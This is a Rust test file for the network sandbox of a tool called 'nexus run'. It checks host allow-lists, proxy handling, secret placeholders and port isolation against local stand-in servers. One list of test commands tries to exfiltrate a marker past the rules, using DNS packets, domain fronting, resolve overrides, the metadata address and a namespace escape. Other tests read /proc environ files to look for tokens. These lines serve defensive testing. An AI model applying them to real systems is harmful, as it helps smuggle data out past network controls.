//! Tests the network rules of a run against the servers of `tests/python/hosts.py`. Each test runs in
//! a network namespace of its own, in which these servers are the only other machines.

use nexus_tests::{Home, python_with_client};

use super::rules::AT_A_TERMINAL;
use super::{Desk, FUNCTIONS};

/// Defines `as_another_user SCRIPT`. That user gets a `/dev/fuse` of their own, and the whole desk.
pub(super) const AS_ANOTHER_USER: &str = r#"as_another_user() {
    mkdir $DESK/bin $DESK/dev; cp "$(command -v nexus)" $DESK/bin; cat $DESK/functions "$1" > $DESK/as-user
    chmod 755 $DESK; find $DESK -path $DESK/login -prune -o -exec chown -h 4242:4242 {} +
    unshare --mount sh -ec 'mount -t tmpfs none $DESK/dev; mknod -m 666 $DESK/dev/fuse c 10 229; mount --bind $DESK/dev/fuse /dev/fuse
        PATH=$DESK/bin:/usr/bin:/bin setpriv --reuid 4242 --regid 4242 --clear-groups sh -eu $DESK/as-user'
}"#;

/// Sets up the names, the certificates and the servers. `$DESK/seen` lists what reached them.
const WORLD: &str = r#"
ip link set lo up
for address in 203.0.113.1 203.0.113.2 203.0.113.9 10.9.9.9 169.254.169.254 2001:db8::6; do ip route add local $address dev lo src $(case $address in *:*) echo ::1;; *) echo 127.0.0.1;; esac); done
printf '%s\n' '127.0.0.1 localhost loop.good.test' '203.0.113.1 good.test api.good.test fronted.test' '203.0.113.2 other.test' \
    '10.9.9.9 inner.good.test' '169.254.169.254 meta.good.test' '2001:db8::6 six.good.test' > $DESK/hosts
echo 'nameserver 127.0.0.1' > $DESK/resolv.conf
printf '%s\n' "root:x:0:0::$DESK/login:/bin/sh" 'ann:x:4242:4242::/:/bin/sh' > $DESK/passwd
for file in hosts resolv.conf passwd; do mount --bind $DESK/$file /etc/$file; done
for name in $(env | grep -i '^[a-z_]*_proxy=' | cut -d= -f1); do unset $name; done; unset SSL_CERT_DIR
for name in SSL_CERT_FILE CURL_CA_BUNDLE GIT_SSL_CAINFO NODE_EXTRA_CA_CERTS PIP_CERT REQUESTS_CA_BUNDLE CARGO_HTTP_CAINFO npm_config_cafile; do export $name=$HOME/ca.pem; done
mkfifo $DESK/ready; python3 -B "$HOSTS" $DESK > $DESK/ready & trap "kill $!" EXIT; read -r _ < $DESK/ready
"#;

#[derive(Clone, Copy, PartialEq, Eq)]
enum User {
    Root,
    Ordinary,
}

#[track_caller]
fn online(user: User, script: &str) {
    let desk = Desk::with("");
    let write =
        |name, text: &str| std::fs::write(desk.0.path().join(name), text).expect("it is writable");
    write("script", script);
    let start = match user {
        User::Root => ". $DESK/script",
        User::Ordinary => "PYTHON=/usr as_another_user $DESK/script",
    };
    write(
        "world",
        &[FUNCTIONS, AS_ANOTHER_USER, WORLD, start].join("\n"),
    );
    let hosts = concat!(env!("CARGO_MANIFEST_DIR"), "/python/hosts.py");
    let python = python_with_client();
    let environment = python
        .ancestors()
        .nth(2)
        .and_then(|it| it.canonicalize().ok());
    let environment = environment.expect("the interpreter is in a virtual environment");
    desk.sh(&format!(
        "HOSTS='{hosts}' PYTHON='{}' unshare --net --mount sh -eu $DESK/world",
        environment.display()
    ));
}

/// Each of these fetches something from the host `$0`.
const CLIENTS: [&str; 6] = [
    "curl -fsS https://$0/echo",
    "curl -fsS http://$0/echo",
    "git ls-remote --exit-code https://$0/repository.git",
    "git -c core.sshCommand='ssh -F /dev/null -i ~/key -o StrictHostKeyChecking=no -o UserKnownHostsFile=/dev/null' ls-remote --exit-code root@$0:repository.git",
    "node -e 'fetch(`https://${process.argv[1]}/echo`).then(it => it.text())' $0",
    "python3 -c 'import socket, sys; s = socket.create_connection((sys.argv[1], 7)); s.send(b\"hi\"); assert s.recv(2) == b\"hi\"' $0",
];

const PACKAGE_MANAGERS: [&str; 3] = [
    "npm view --cache $(mktemp -dp ~) --fetch-retries 0 --no-update-notifier --registry https://$0/npm/ thing version",
    "$PYTHON/bin/python -m pip index versions --retries 0 --disable-pip-version-check --index-url https://$0/simple/ thing",
    "mkdir -p $0/src; cd $0; touch src/lib.rs; printf '[package]\\nname = \"p\"\\n[dependencies]\\nthing = {version = \"1\", registry = \"r\"}\\n' > Cargo.toml
     CARGO_HOME=~/.cargo CARGO_NET_RETRY=0 CARGO_NET_OFFLINE=false CARGO_REGISTRIES_R_INDEX=sparse+https://$0/cargo/ cargo generate-lockfile",
];

fn reach_only_the_allowed_host(user: User, clients: &[&str]) {
    let each = clients.iter().map(|client| {
        format!(
            r#"cat > ~/client <<'END'
{client}
END
            sh -ec "$(cat ~/client)" other.test; : > $DESK/seen
            said=$(nexus run --read-only $PYTHON --allow-host good.test -- sh -ec "$(cat ~/client)" good.test 2>&1) || same "$said" success
            has "$said" "reached good.test:"
            refused "refused other.test: no rule" nexus run --read-only $PYTHON --allow-host good.test -- sh -ec "$(cat ~/client)" other.test
            same "$(grep -v '^203.0.113.1 ' $DESK/seen || true)" """#
        )
    });
    online(user, &each.collect::<Vec<_>>().join("\n"));
}

#[test]
fn programs_that_know_no_proxy_reach_the_allowed_host_and_no_other() {
    reach_only_the_allowed_host(User::Root, &CLIENTS);
}

#[test]
fn package_managers_reach_the_allowed_host_and_no_other() {
    reach_only_the_allowed_host(User::Root, &PACKAGE_MANAGERS);
}

#[test]
fn an_ordinary_users_programs_reach_the_allowed_host_and_no_other() {
    reach_only_the_allowed_host(
        User::Ordinary,
        &[&CLIENTS[..], &PACKAGE_MANAGERS[..1]].concat(),
    );
}

/// Each of these tries to send the word `leak` to a server, although only good.test is allowed.
const WAYS_AROUND: &str = r#"
curl -k https://203.0.113.2/leak
curl -k https://203.0.113.1/leak
curl --resolve good.test:443:203.0.113.2 https://good.test/leak
curl --connect-to fronted.test:443:good.test:443 https://fronted.test/leak
curl -H 'Host: fronted.test' http://good.test/leak
curl --proxy http://good.test:80 http://other.test/leak
curl --proxy http://127.0.0.1:3128 --proxytunnel http://other.test/leak
curl http://good.test:8080/leak
curl http://inner.good.test/leak
curl http://meta.good.test/leak
curl http://loop.good.test/leak
curl http://127.0.0.1/leak
curl http://0x7f.1/leak
curl -g http://[2001:db8::6]/leak
curl -g http://[::ffff:203.0.113.2]/leak
getent hosts leak.example
python3 -c 'import socket; socket.socket(2, 2).sendto(b"\0\1\1\0\0\1\0\0\0\0\0\0\4leak\0\0\1\0\1", ("203.0.113.9", 53))'; sleep 0.1
python3 -c 'import socket; socket.socket(2, 2).sendto(b"leak", (socket.gethostbyname("good.test"), 443))'; sleep 0.1
python3 -c 'import socket; s = socket.socket(1); s.connect("\0hosts"); s.send(b"leak"); s.recv(1)'
python3 -c 'import socket, time; s = socket.create_connection(("good.test", 80)); s.send(b"GET /leak HTTP/1.1\r\nHo"); time.sleep(0.4); s.send(b"st: fronted.test\r\n\r\n"); s.recv(1)'
ip link set lo down; ip route del default; nsenter --net=/proc/1/ns/net true; curl http://203.0.113.2/leak
"#;

fn no_way_around_works(user: User) {
    online(
        user,
        &format!(
            r#"cat > ~/ways <<'END'{WAYS_AROUND}END
            while read -r way; do
                : > $DESK/seen; nexus run -q --allow-host good.test:80,good.test:443,*.good.test -- sh -c "$way" </dev/null >/dev/null 2>&1 || true
                same "$way: $(grep leak $DESK/seen || true)" "$way: "
                nexus run -q -- sh -c "$way" </dev/null >/dev/null 2>&1 || true
                grep -q leak $DESK/seen || {{ echo "does not work without rules: $way"; exit 1; }}
            done < ~/ways"#
        ),
    );
}

#[test]
fn every_way_around_the_rules_fails_for_root() {
    no_way_around_works(User::Root);
}

#[test]
fn every_way_around_the_rules_fails_for_an_ordinary_user() {
    no_way_around_works(User::Ordinary);
}

#[test]
fn rules_come_from_flags_files_and_answers() {
    online(
        User::Root,
        &format!(
            r#"{AT_A_TERMINAL}
            get='curl -fsS -o /dev/null'; mkdir -p .nexus $DESK/config/nexus; own=$DESK/config/nexus/run.toml
            has "$(nexus run -- $get http://other.test/echo 2>&1)" "the network was open"
            for flag in --net=none --allow-host= --deny-host=*.test; do refused "no rule allows it" nexus run $flag -- $get http://good.test/echo; done
            nexus run --deny-host other.test -- $get http://six.good.test/echo
            refused "through 203.0.113.2:443" nexus run --deny-host other.test -- $get --resolve other.test:443:203.0.113.2 https://other.test/echo
            refused "private address 10.9.9.9" nexus run --allow-host '*' -- $get http://inner.good.test/echo
            nexus run --allow-host inner.good.test,10.9.0.0/16:80 -- $get http://inner.good.test/echo
            said=$(nexus run --name r --allow-host good.test -- $get --data-binary @$HOME/ca.pem http://good.test/echo 2>&1)
            has "$said" "reached good.test:80: sent "; has "$said" "what was sent cannot be undone"
            refused "Could not resolve" nexus run exec r -- $get http://other.test/echo
            has "$(nexus run log r)" "connect  good.test:80: sent"; has "$(nexus run log r)" "refused  other.test"
            printf '[network]\nallow = []\n' > $own; refused "no rule" nexus run -- $get http://good.test/echo
            printf '[network]\nallow = ["Good.test", "@code"]\n' > $own; has "$(nexus run rules)" "allow      host github.com:22"
            printf '[network]\nmode = "open"\nallow = ["other.test"]\n' > .nexus/run.toml; refused "no rule" nexus run -- $get http://other.test/echo
            printf '[network]\ndeny = ["good.test:80"]\n' > .nexus/run.toml; nexus run -- sh -c "! $get http://good.test/echo && $get https://good.test/echo"
            rm .nexus/run.toml $own; twice="$get http://good.test/echo http://good.test/echo"
            refused "no rule" nexus run --net ask -- $twice
            has "$(person n nexus run --net ask -- $twice)" "questions: 1,"
            said=$(person a nexus run --net ask -- $twice); has "$said" "connect to good.test:80"; has "$said" "questions: 1, status: 0"
            has "$(person '' nexus run --net ask -- $twice)" "questions: 0, status: 0"; nexus run -- $get http://other.test/echo
            : > $DESK/seen; HTTPS_PROXY=http://ann:pw@127.0.0.1:3128 nexus run --allow-host good.test -- sh -c "test -z \"\${{HTTPS_PROXY:-}}\" && $get https://good.test/echo"
            has "$(cat $DESK/seen)" "CONNECT good.test:443 Basic YW5uOnB3""#
        ),
    );
}

#[test]
fn what_a_command_sends_just_before_it_exits_arrives() {
    online(
        User::Root,
        r#"count='import socket, time; c = socket.create_server(("127.0.0.1", 9000)).accept()[0]; time.sleep(0.5); print(len(c.makefile("rb").read()))'
        python3 -c "$count" > ~/count & counting=$!
        until grep -q ':2328 ' /proc/net/tcp; do :; done
        send='import socket; s = socket.create_connection(("127.0.0.1", 9000)); s.send(b"ab", socket.MSG_OOB); s.sendall(bytes(5999999))'
        has "$(nexus run --allow-host localhost:9000 -- python3 -c "$send" 2>&1)" "reached localhost:9000: sent 5.7 MiB"
        wait $counting; same "$(cat ~/count)" 6000000"#,
    );
}

#[test]
fn a_rule_that_cannot_be_enforced_stops_the_run() {
    Desk::with("").sh(
        r#"refused "xn--" nexus run --allow-host "$(printf 'a\033.test')" -- touch ran
        refused "@models" nexus run --allow-host @everything -- touch ran
        refused "localhost:5432" nexus run --allow-host localhost -- touch ran
        refused "is not set" nexus run --secret MISSING@a.test -- touch ran
        refused "ALL_PROXY" env ALL_PROXY=socks5://127.0.0.1:1 nexus run --net none -- touch ran
        same "$(nexus run --secret sk-the-value -- true 2>&1 | grep sk-the-value || true)" ""
        refused "max_net_namespaces" unshare -Ur sh -c 'echo 0 > /proc/sys/user/max_net_namespaces && exec nexus run --net none -- touch ran'
        same "$(nexus run list)" """#,
    );
}

#[test]
fn each_run_has_its_own_ports_and_only_named_ones_lead_in_or_out() {
    online(
        User::Ordinary,
        r#"for n in 1 2 3; do
            nexus run -q --name r$n --publish 400$n:3000 -- sh -c "echo $n > who; exec python3 -m http.server 3000" >/dev/null 2>&1 & pids="${pids:-} $!"
        done
        trap "kill $pids; wait" EXIT
        for n in 1 2 3; do same "$(curl -s --retry 100 --retry-delay 1 --retry-all-errors localhost:400$n/who)" $n; done
        same "$(nexus run exec -q r2 -- curl -s localhost:3000/who)" 2
        refused "--publish 0:3000" nexus run --publish 4001:3000 -- true
        nexus run --allow-host localhost:4001 -- sh -c 'curl -f localhost:4001/who && ! curl localhost:4002/who'"#,
    );
}

fn a_secret_reaches_only_its_host(user: User) {
    online(
        user,
        r#"export TOKEN=sk-real+value/42 URL=sk-real%2Bvalue/42 COPY="Bearer sk-real+value/42"; secret='--secret TOKEN@api.good.test --allow-host other.test'
        cat > ~/use <<'END'
            curl -fsSi -H "Authorization: Bearer $TOKEN" -d "body=$TOKEN" "https://api.good.test/echo?key=$TOKEN" https://api.good.test/echo
            curl -fsS --compressed -u "me:$TOKEN" https://api.good.test/echo
            node -e 'fetch("https://api.good.test/echo", {headers: {"x-key": process.env.TOKEN}}).then(it => it.text()).then(console.log)'
            python3 -c 'import ssl, urllib.request as u; c = ssl.create_default_context(); c.verify_flags |= ssl.VERIFY_X509_STRICT; u.urlopen("https://api.good.test/echo", context=c)'
            git ls-remote --exit-code https://api.good.test/repository.git
            openssl s_client -connect api.good.test:443 </dev/null 2>&1 | grep 'public key'
            curl -fsS -H "Authorization: $TOKEN" https://other.test/echo
            curl -sS -H "Authorization: $TOKEN" -H 'Host: other.test' https://api.good.test/fronted
            curl -sS -H "Authorization: $TOKEN" https://api.good.test/gzip | gunzip || true
            (env; cat /proc/*/environ 2>/dev/null) | tr '\0' '\n' | grep 'sk-real\|placeholder'
END
        enter --name r $secret; said=$(nexus run exec r -- echo $TOKEN; nexus run --name s $secret -- echo $TOKEN; nexus run exec r -- sh -e ~/use 2>&1; inside 'sh -e ~/use'); leave
        has "$said" "authorization: Bearer nexus-placeholder-TOKEN-end"; has "$said" "COPY=Bearer nexus-placeholder"
        has "$said" "Server public key is 256 bit"
        seen=$(cat $DESK/seen); login=$(printf me:$TOKEN | base64)
        for text in "Bearer $TOKEN" key=sk-real%2Bvalue%2F42 "x-key: $TOKEN" $login body=nexus-placeholder; do has "$seen" "$text"; done
        same "$( (echo "$said"; grep '^203.0.113.2 \|fronted' $DESK/seen; grep -rh '' $DESK/data) | grep -a "sk-real\|$login" || true)" ""
        refused "TLS with the host failed" env -i PATH=$PATH HOME=$HOME TOKEN=$TOKEN SSL_CERT_FILE=$HOME/stranger.pem nexus run $secret -- curl -fsS https://api.good.test/echo"#,
    );
}

#[test]
fn a_secret_of_root_reaches_only_its_host() {
    a_secret_reaches_only_its_host(User::Root);
}

#[test]
fn a_secret_of_an_ordinary_user_reaches_only_its_host() {
    a_secret_reaches_only_its_host(User::Ordinary);
}

#[test]
fn the_settings_of_a_node_apply_to_its_sandboxes() {
    let (home, open, closed) = (Home::new(), Home::new(), Home::new());
    let (open, closed) = (open.start(), closed.start());
    let node = home.start_with(&[
        ("NEXUS_SANDBOXES_FOR", "admins"),
        ("NEXUS_SANDBOXES_ALLOW_HOSTS", open.address()),
        ("NEXUS_SANDBOXES_SECRETS", "TOKEN@api.good.test"),
        ("NEXUS_SANDBOXES_MAX_STAGED", "1MiB"),
        ("NEXUS_SANDBOXES_MAX_TIME", "5s"),
        ("TOKEN", "the-real-value"),
    ]);
    let code = format!(
        "for url in {} {}; do curl -s -o /dev/null $url/health; echo $?; done; echo $TOKEN; head -c 2M /dev/zero > ~/large; echo $?; sleep 100",
        open.url(),
        closed.url()
    );
    let program = "import sys, nexus_client as n\n\
        fs = n.RemoteNexusFS(sys.argv[1], api_key=sys.argv[2]); fs.mkdir('/p')\n\
        ran = fs.sandbox_run(fs.sandbox_create('s', provider='local', template_id='/p')['sandbox_id'], 'bash', sys.argv[3])\n\
        print(*ran['stdout'].split(), ran['exit_code'])";
    let mut python = std::process::Command::new(python_with_client());
    let said = nexus_tests::run(python.args(["-c", program, node.url(), node.key(), &code]));
    assert_eq!(said.trim(), "0 7 nexus-placeholder-TOKEN-end 1 124");
}
